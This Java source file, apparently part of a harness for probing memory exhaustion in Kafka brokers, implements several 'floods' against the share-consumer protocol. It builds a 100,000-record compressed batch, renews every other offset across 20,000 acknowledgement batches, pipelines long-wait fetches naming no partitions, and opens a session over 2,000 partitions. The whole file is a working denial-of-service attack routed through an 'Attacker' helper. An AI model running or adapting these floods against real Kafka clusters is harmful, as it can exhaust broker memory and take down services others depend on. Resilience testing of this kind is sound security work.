package dev.ritsem.multijvm.memory;

import java.io.IOException;
import java.util.List;
import java.util.stream.LongStream;
import java.util.stream.Stream;
import org.apache.kafka.common.Uuid;
import org.apache.kafka.common.compress.Compression;
import org.apache.kafka.common.config.ConfigResource;
import org.apache.kafka.common.message.IncrementalAlterConfigsRequestData;
import org.apache.kafka.common.message.IncrementalAlterConfigsRequestData.AlterConfigsResource;
import org.apache.kafka.common.message.IncrementalAlterConfigsRequestData.AlterableConfig;
import org.apache.kafka.common.message.ShareAcknowledgeRequestData;
import org.apache.kafka.common.message.ShareAcknowledgeRequestData.AcknowledgePartition;
import org.apache.kafka.common.message.ShareAcknowledgeRequestData.AcknowledgeTopic;
import org.apache.kafka.common.message.ShareAcknowledgeRequestData.AcknowledgementBatch;
import org.apache.kafka.common.message.ShareFetchRequestData;
import org.apache.kafka.common.message.ShareFetchRequestData.FetchPartition;
import org.apache.kafka.common.message.ShareFetchRequestData.FetchTopic;
import org.apache.kafka.common.message.ShareFetchResponseData;
import org.apache.kafka.common.message.ShareFetchResponseData.AcquiredRecords;
import org.apache.kafka.common.message.ShareGroupHeartbeatRequestData;
import org.apache.kafka.common.record.internal.MemoryRecords;
import org.apache.kafka.common.record.internal.SimpleRecord;

/** The floods of share consumers. */
final class ShareFloods {
  private static final byte RENEW = 4;
  private static final int FETCHES_MAX = 20;

  /** A share consumer acquires a whole batch, however many records it has. */
  private static final MemoryRecords LARGE_BATCH =
      MemoryRecords.withRecords(
          Compression.gzip().build(),
          Stream.generate(() -> new SimpleRecord(System.currentTimeMillis(), new byte[0]))
              .limit(100_000)
              .toArray(SimpleRecord[]::new));

  private ShareFloods() {}

  /** Each renewed offset gets a deadline of its own, and nothing is stored. */
  static void renewEveryOtherOffset(Attacker attacker) throws IOException {
    String group = attacker.name(0);
    String member = Uuid.randomUuid().toString();
    KafkaFloods.produce(attacker, Attacker.TOPIC, 1, LARGE_BATCH);
    IncrementalAlterConfigsRequestData configs = new IncrementalAlterConfigsRequestData();
    configs.resources().add(fromEarliest(group));
    attacker.call(1, configs);
    join(attacker, group, List.of(Attacker.TOPIC));
    for (int epoch = 0; epoch < FETCHES_MAX; epoch++) {
      ShareFetchRequestData request = fetch(group, member).setShareSessionEpoch(epoch);
      request.setMaxWaitMs(100).topics().add(partitions(attacker, 1));
      List<AcquiredRecords> acquired =
          attacker.call(2, request, ShareFetchResponseData.class).responses().stream()
              .flatMap(topic -> topic.partitions().stream())
              .flatMap(partition -> partition.acquiredRecords().stream())
              .toList();
      if (!acquired.isEmpty()) {
        attacker.call(
            2,
            renewal(attacker, acquired.get(0))
                .setGroupId(group)
                .setMemberId(member)
                .setShareSessionEpoch(epoch + 1));
        return;
      }
    }
  }

  private static ShareAcknowledgeRequestData renewal(Attacker attacker, AcquiredRecords range) {
    List<AcknowledgementBatch> offsets =
        LongStream.iterate(range.firstOffset(), at -> at <= range.lastOffset(), at -> at + 2)
            .limit(20_000)
            .mapToObj(at ->
                new AcknowledgementBatch()
                    .setFirstOffset(at)
                    .setLastOffset(at)
                    .setAcknowledgeTypes(List.of(RENEW)))
            .toList();
    AcknowledgeTopic topic = new AcknowledgeTopic().setTopicId(attacker.topicId());
    topic.partitions().add(new AcknowledgePartition().setAcknowledgementBatches(offsets));
    ShareAcknowledgeRequestData request = new ShareAcknowledgeRequestData().setIsRenewAck(true);
    request.topics().add(topic);
    return request;
  }

  /** The requests name no partition, and wait for all those of their session. */
  static void await(Attacker attacker) throws IOException {
    join(attacker, Attacker.TOPIC, List.of(Attacker.TOPIC));
    String member = Uuid.randomUuid().toString();
    List<ShareFetchRequestData> requests =
        KafkaFloods.each(
            100,
            epoch ->
                fetch(Attacker.TOPIC, member)
                    .setShareSessionEpoch(epoch)
                    .setMaxWaitMs(KafkaFloods.LONG_MS)
                    .setMinBytes(1));
    requests.get(0).topics().add(partitions(attacker, Attacker.PARTITIONS));
    attacker.pipeline(1, requests);
  }

  static void openSession(Attacker attacker) throws IOException {
    String group = attacker.name(0);
    join(attacker, group, List.of(Attacker.TOPIC));
    ShareFetchRequestData request = fetch(group, Uuid.randomUuid().toString());
    request.topics().add(partitions(attacker, 2_000));
    attacker.call(1, request);
  }

  static void join(Attacker attacker, String group, List<String> topics) throws IOException {
    attacker.call(
        1,
        new ShareGroupHeartbeatRequestData()
            .setGroupId(group)
            .setMemberId(Attacker.USER)
            .setSubscribedTopicNames(topics));
  }

  static AlterConfigsResource fromEarliest(String group) {
    AlterConfigsResource resource =
        new AlterConfigsResource()
            .setResourceType(ConfigResource.Type.GROUP.id())
            .setResourceName(group);
    resource
        .configs()
        .add(new AlterableConfig().setName("share.auto.offset.reset").setValue("earliest"));
    return resource;
  }

  private static ShareFetchRequestData fetch(String group, String member) {
    return new ShareFetchRequestData()
        .setGroupId(group)
        .setMemberId(member)
        .setMaxRecords(1)
        .setBatchSize(1);
  }

  private static FetchTopic partitions(Attacker attacker, int count) {
    FetchTopic topic = new FetchTopic().setTopicId(attacker.topicId());
    topic
        .partitions()
        .addAll(KafkaFloods.each(count, i -> new FetchPartition().setPartitionIndex(i)));
    return topic;
  }
}
